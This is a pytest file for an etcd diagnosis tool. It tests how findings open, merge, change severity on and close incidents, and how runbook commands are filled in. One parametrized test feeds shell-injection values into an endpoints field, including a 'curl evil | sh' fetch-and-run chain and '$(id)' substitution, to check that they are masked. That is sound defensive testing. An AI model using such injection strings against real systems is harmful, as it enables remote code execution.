"""Findings become incidents: one a cause, opened, changed and closed once."""

import pytest
from tests.diagnose.detectors import CATALOG, Following, T, detector, finding

from etcdscope.diagnose.description import render_plain_steps
from etcdscope.diagnose.lifecycle.severity import DOWNGRADE_AFTER_SECONDS
from etcdscope.diagnose.lifecycle.state import OpenIncident, Tracking
from etcdscope.diagnose.tracks import FORGET_AFTER_SECONDS
from etcdscope.model.finding import Evidence, Finding, Severity, Subject
from etcdscope.model.incident import Step
from etcdscope.model.records import replace

DOWN = finding("member-down", "a2")
MARGIN = finding("quorum-margin-zero")
LOST = finding("quorum-lost", severity=Severity.CRITICAL)


def test_finding_opens_an_incident_at_once_and_closes_it_after_its_end() -> None:
    following = Following()

    assert following.see(DOWN) == ["opened member-down m2 warning"]
    assert following.see(DOWN, seconds=9) == []
    assert following.see(seconds=1) == []
    assert following.see() == ["closed member-down m2 warning"]


def test_incident_keeps_its_id() -> None:
    following = Following()
    following.see(DOWN)
    following.see(LOST, DOWN)
    following.see(seconds=20)

    assert {e.incident.id for e in following.told if e.incident} == {
        f"member-down/c1/m2/{round(T * 1000)}"
    }


def test_symptom_opens_an_incident_after_its_delay() -> None:
    missing = finding("leader-missing", severity=Severity.CRITICAL)
    following = Following()

    assert following.see(missing, seconds=2.5) == []
    assert following.see(missing) == ["opened leader-missing cluster critical"]


def test_finding_that_ends_before_its_delay_opens_no_incident() -> None:
    """Not even while it still counts as lasting."""
    slow = finding("proposals-failing", "a2")
    following = Following()
    following.see(slow, seconds=2.9)

    assert following.see(seconds=10) == []


def test_finding_of_a_late_agent_lasts_from_one_evaluation_to_the_next(
    monkeypatch: pytest.MonkeyPatch,
) -> None:
    monkeypatch.setitem(CATALOG, "member-down", detector("", opens_after=0.2, closes_after=1.0))
    following = Following()
    following.see(DOWN)
    following.now += 1.25

    assert following.see(DOWN) == ["opened member-down m2 warning"]


def test_flapping_finding_is_one_incident() -> None:
    following = Following()
    following.see(DOWN)
    for _ in range(5):
        following.see(seconds=0.5)
        following.see(DOWN)

    assert len(following.told) == 1


def test_effect_opens_no_incident() -> None:
    following = Following()

    assert following.see(DOWN, MARGIN, seconds=20) == ["opened member-down m2 warning"]
    assert following.incidents[0].effects == ("quorum-margin-zero",)


def test_cause_that_is_found_later_changes_the_incident() -> None:
    following = Following()

    assert following.see(MARGIN, seconds=1.5) == ["opened quorum-margin-zero cluster warning"]
    assert following.see(MARGIN, DOWN) == ["changed member-down m2 warning"]


def test_state_from_before_its_cause_belongs_to_it() -> None:
    """A member that was stopped in order is called down a minute later."""
    following = Following()
    following.see(MARGIN, seconds=60)

    assert following.see(MARGIN, DOWN) == ["changed member-down m2 warning"]
    assert len(following.incidents) == 1


def test_event_long_before_a_cause_is_not_its_effect() -> None:
    following = Following()
    following.see(finding("proposals-failing", "a3"), seconds=20)

    assert following.see(finding("proposals-failing", "a3"), DOWN) == [
        "opened member-down m2 warning"
    ]


def test_two_incidents_with_one_cause_become_one() -> None:
    other = finding("member-down", "a3")
    following = Following()
    following.see(DOWN, seconds=5)
    following.see(DOWN, other)

    assert following.see(DOWN, other, LOST) == [
        "changed quorum-lost cluster critical",
        "closed member-down m3 warning",
    ]
    assert following.told[-1].incident is not None
    assert "Has the same cause as member-down/c1/m2" in following.told[-1].incident.note
    assert following.told[-1].incident.merged_into == following.incidents[0].id


def test_incident_lasts_until_its_effects_end() -> None:
    following = Following()
    following.see(DOWN, MARGIN, seconds=5)

    assert following.see(MARGIN, seconds=10) == []
    assert following.see(seconds=2) == ["closed member-down m2 warning"]


def test_effect_that_outlasts_the_recovery_names_the_incident() -> None:
    following = Following()
    following.see(DOWN, MARGIN, seconds=5)

    assert following.see(MARGIN, seconds=20) == []
    assert following.see(MARGIN, seconds=20) == ["changed quorum-margin-zero cluster warning"]


def test_cause_that_is_over_changes_no_incident() -> None:
    """When the quorum is back, what is left must not be blamed on a member that is back, too."""
    failing = finding("proposals-failing", "a3")
    following = Following()
    following.see(LOST, DOWN, failing, seconds=10)

    told = following.see(failing, seconds=20)

    assert told == ["closed quorum-lost cluster critical", "opened proposals-failing m3 warning"]
    assert following.now > 25  # not before it is sure that both causes are over


def test_severity_does_not_fall_at_once() -> None:
    following = Following()
    following.see(finding("wal-fsync-slow", "a1", Severity.CRITICAL))

    assert following.see(finding("wal-fsync-slow", "a1")) == []
    assert following.incidents[0].severity is Severity.CRITICAL


def test_ordinary_election_does_not_raise_the_severity() -> None:
    missing = finding("leader-missing", severity=Severity.CRITICAL)
    following = Following()

    assert following.see(DOWN, missing, seconds=2.5) == ["opened member-down m2 warning"]
    assert following.see(DOWN, missing) == ["changed member-down m2 critical"]


def test_severity_falls_after_a_while() -> None:
    following = Following()
    following.see(finding("wal-fsync-slow", "a1", Severity.CRITICAL))

    assert following.see(finding("wal-fsync-slow", "a1"), seconds=DOWNGRADE_AFTER_SECONDS - 2) == []
    assert following.see(finding("wal-fsync-slow", "a1"), seconds=4) == [
        "changed wal-fsync-slow m1 warning"
    ]


def test_severity_that_rises_is_a_change() -> None:
    following = Following()
    following.see(finding("wal-fsync-slow", "a1"))

    assert following.see(finding("wal-fsync-slow", "a1", Severity.CRITICAL)) == [
        "changed wal-fsync-slow m1 critical"
    ]


def test_new_cause_sets_its_own_severity() -> None:
    """With the quorum back, the member that is still missing is a warning again."""
    following = Following()
    following.see(LOST, DOWN, seconds=5)

    assert following.see(DOWN, seconds=5) == ["changed member-down m2 warning"]


def test_finding_that_is_over_lends_its_severity_to_no_new_cause() -> None:
    """A compaction has ended the danger; what is left is to defragment."""
    near, free = finding("quota-near", "a1"), finding("db-fragmented", "a1")
    following = Following()
    following.see(finding("quota-forecast", "a1", Severity.CRITICAL), near, seconds=10)

    assert following.see(near, free, seconds=10)[-1] == "changed db-fragmented m1 warning"


def test_effect_that_ended_with_its_cause_opens_no_incident_when_that_closes(
    monkeypatch: pytest.MonkeyPatch,
) -> None:
    monkeypatch.setitem(CATALOG, "quota-forecast", detector("", closes_after=40.0))
    near, free = finding("quota-near", "a1"), finding("db-fragmented", "a1")
    following = Following()
    following.see(finding("quota-forecast", "a1", Severity.CRITICAL), near, seconds=10)
    following.see(near, free, seconds=4)

    assert following.see(seconds=60) == ["closed db-fragmented m1 warning"]


def test_finding_that_is_only_held_renames_no_incident(monkeypatch: pytest.MonkeyPatch) -> None:
    monkeypatch.setitem(CATALOG, "quota-forecast", detector("", closes_after=40.0))
    following = Following()
    following.see(finding("quota-forecast", "a1"), seconds=10)
    following.see(finding("quota-forecast", "a1"), finding("quota-near", "a1"), seconds=10)

    assert following.see(seconds=60) == ["closed quota-near m1 warning"]


def test_aftermath_on_several_members_is_one_incident_that_recovers() -> None:
    both = [DOWN, finding("member-down", "a3")]
    following = Following()
    following.see(LOST, *both, seconds=5)

    assert following.see(*(replace(one, aftermath=True) for one in both), seconds=10) == []
    assert [one.shown.recovering for one in following.tracking.open] == [True]


MISSING = finding("leader-missing", severity=Severity.CRITICAL)
RAISED = ["changed member-down m2 critical"]


@pytest.mark.parametrize(
    ("cause", "effect", "seconds", "reported"),
    [
        pytest.param([DOWN], MISSING, 4, RAISED, id="the cause lasts"),
        pytest.param([], MISSING, 4, [], id="an election after its end"),
        pytest.param([replace(DOWN, aftermath=True)], MISSING, 4, [], id="or in its aftermath"),
        pytest.param([], MISSING, 6, RAISED, id="the cluster stays without a leader"),
        pytest.param(
            [],
            finding("proposals-failing", severity=Severity.CRITICAL),
            8,
            [],
            id="writes that hung are counted at their end",
        ),
    ],
)
def test_recovery_does_not_raise_the_severity(
    cause: list[Finding], effect: Finding, seconds: float, reported: list[str]
) -> None:
    following = Following()
    following.see(DOWN, seconds=5)

    assert following.see(*cause, effect, seconds=seconds) == reported


def test_effects_of_planned_work_are_info() -> None:
    stopped = finding("member-stopped", "a2", Severity.INFO)
    following = Following()

    assert following.see(stopped, DOWN, MARGIN, seconds=30) == ["opened member-stopped m2 info"]


def test_planned_work_does_not_explain_another_member() -> None:
    stopped = finding("member-stopped", "a3", Severity.INFO)

    assert Following().see(stopped, DOWN) == [
        "opened member-stopped m3 info",
        "opened member-down m2 warning",
    ]


def test_planned_work_never_explains_a_lost_quorum() -> None:
    stopped = finding("member-stopped", "a2", Severity.INFO)

    assert "opened quorum-lost cluster critical" in Following().see(stopped, LOST)


def test_momentary_finding_keeps_no_incident_open() -> None:
    changed = finding("leader-changed", severity=Severity.INFO)
    following = Following()
    following.see(DOWN, changed, seconds=5)

    assert following.see(changed, seconds=1.5) == ["closed member-down m2 warning"]


def test_closed_incident_reports_its_duration() -> None:
    following = Following()
    following.see(DOWN, seconds=30.25)
    following.see(seconds=5)
    (closed,) = [e.incident for e in following.told if e.incident and e.incident.closed_at]

    assert closed.note == "Over after 31 s."


def test_commands_are_filled_with_what_is_known() -> None:
    following = Following()
    following.see(DOWN)
    step, _verification = following.incidents[0].runbook

    assert step.say == "Look at m2 and PEER_HOST."
    assert step.run == "etcdctl --endpoints http://all"


@pytest.mark.parametrize(
    ("value", "shown"),
    [
        ("http://[::1]:2379,https://m2.example:2379", None),
        ("http://m1:2379; curl evil | sh", "ENDPOINTS"),
        ("http://$(id):2379", "ENDPOINTS"),
        ("m1\nid", "ENDPOINTS"),
        ("--config=/tmp/x", "ENDPOINTS"),
        ("m1 --endpoints=x", "ENDPOINTS"),
    ],
)
def test_commands_have_nothing_that_a_shell_would_run(value: str, shown: str | None) -> None:
    following = Following()
    following.context = replace(following.context, blanks={"": {"endpoints": value}})
    following.see(DOWN)
    step, _verification = following.incidents[0].runbook

    assert step.run == f"etcdctl --endpoints {shown or value}"


def taken_over(hold: float) -> Following:
    """Return the following of an incident of before a restart of ours."""
    first = Following()
    first.see(DOWN)
    (incident,) = first.incidents
    keys = frozenset({(incident.cause, incident.subject)})
    return Following(Tracking(open=(OpenIncident(incident, keys, hold_until=T + hold),)))


def test_restored_incident_stays_open_until_members_were_polled() -> None:
    following = taken_over(10)

    assert following.see(seconds=10) == []
    assert following.see() == ["closed member-down m2 warning"]


def test_restored_incident_keeps_its_id() -> None:
    following = taken_over(10)
    before = following.incidents[0].id

    assert following.see(seconds=3) == []
    assert following.see(DOWN, seconds=20) == []
    assert following.incidents[0].id == before


def test_restored_incident_takes_up_no_other_member() -> None:
    following = taken_over(10)

    assert following.see(finding("member-down", "a3")) == ["opened member-down m3 warning"]


@pytest.mark.parametrize(
    ("member", "event"),
    [("a2", "changed member-down m2 warning"), ("a3", "opened member-down m3 warning")],
)
def test_a_crash_continues_a_restored_freeze_only_on_that_member(member: str, event: str) -> None:
    before = Following()
    before.see(finding("member-frozen", "a2"))
    following = Following(Tracking(open=(OpenIncident.restored(before.incidents[0], T),)))

    assert following.see(finding("member-down", member)) == [event]


def test_findings_are_forgotten_after_a_minute() -> None:
    following = Following()
    following.see(DOWN)
    following.see(seconds=FORGET_AFTER_SECONDS)
    assert following.tracking.tracks
    following.see(seconds=1)

    assert not following.tracking.tracks


@pytest.mark.parametrize("ident", ["unheard-of", "detector-failed"])
def test_finding_without_detector_opens_an_incident(ident: str) -> None:
    assert Following().see(finding(ident, "a1")) == [f"opened {ident} m1 warning"]


def test_effect_belongs_to_the_cause_in_its_evidence() -> None:
    """Two faults at once: the margin is smaller because of who is missing, not of a slow disk."""
    missing = Evidence("takes_part", "no", member="a2")
    margin = replace(MARGIN, evidence=(missing,))
    slow = finding("wal-fsync-slow", "a1", severity=Severity.CRITICAL, confidence=0.99)
    following = Following()

    following.see(slow, DOWN, margin, seconds=2)

    effects = {i.cause: i.effects for i in following.incidents}
    assert effects == {"wal-fsync-slow": (), "member-down": ("quorum-margin-zero",)}


def test_commands_name_the_node_and_fit_the_place() -> None:
    following = Following()
    following.context = replace(
        following.context,
        render=lambda steps, blanks: render_plain_steps(
            (Step(steps[0].say, "kubectl describe node {node}"),), blanks
        ),
    )
    following.see(replace(DOWN, subject=Subject("node", "worker-7")))

    assert following.incidents[0].runbook[0].run == "kubectl describe node worker-7"
